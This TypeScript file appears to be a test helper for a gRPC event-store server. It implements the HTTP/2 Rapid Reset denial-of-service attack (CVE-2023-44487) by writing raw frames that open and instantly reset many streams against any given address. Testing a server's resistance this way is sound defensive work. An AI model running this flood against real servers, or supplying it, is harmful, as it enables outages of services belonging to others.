/**
 * Calls that are reset in the same packet that opens them (CVE-2023-44487). Written as bytes:
 * Node's own client never sends the headers of a call that it resets at once.
 */
import { connect } from 'node:net';
import type { Socket } from 'node:net';
import { defined } from '../../../src/lib/assert.ts';
import { parseHostPort } from '../../../src/net/host-port.ts';
import { callHeaders, END_HEADERS, FRAME, frame, PREFACE } from './http2-frames.ts';

const CANCEL = 8;
const CALLS_PER_WRITE = 100;

const HEADERS = callHeaders('/graveyar.v1.EventStore/AppendEvent');

/**
 * Opens a connection to `host:port`, and opens and resets up to `calls` calls on it, as fast as the
 * server reads. Resolves with the socket, still open unless the server has closed it.
 */
export async function resetCalls(address: string, calls: number): Promise<Socket> {
  const socket = connect({ ...defined(parseHostPort(address), 'the address of the server'), noDelay: true });
  socket.on('error', () => undefined);
  socket.resume();
  const reset = Buffer.alloc(4);
  reset.writeUInt32BE(CANCEL);
  let frames = [PREFACE, frame(FRAME.settings, 0, 0, Buffer.alloc(0))];
  for (let sent = 0; sent < calls && !socket.destroyed;) {
    for (const end = Math.min(calls, sent + CALLS_PER_WRITE); sent < end; sent++) {
      const stream = 2 * sent + 1;
      frames.push(frame(FRAME.headers, END_HEADERS, stream, HEADERS), frame(FRAME.reset, 0, stream, reset));
    }
    const bytes = Buffer.concat(frames);
    frames = [];
    await new Promise<void>((resolve) => {
      socket.write(bytes, () => resolve());
    });
  }
  return socket;
}
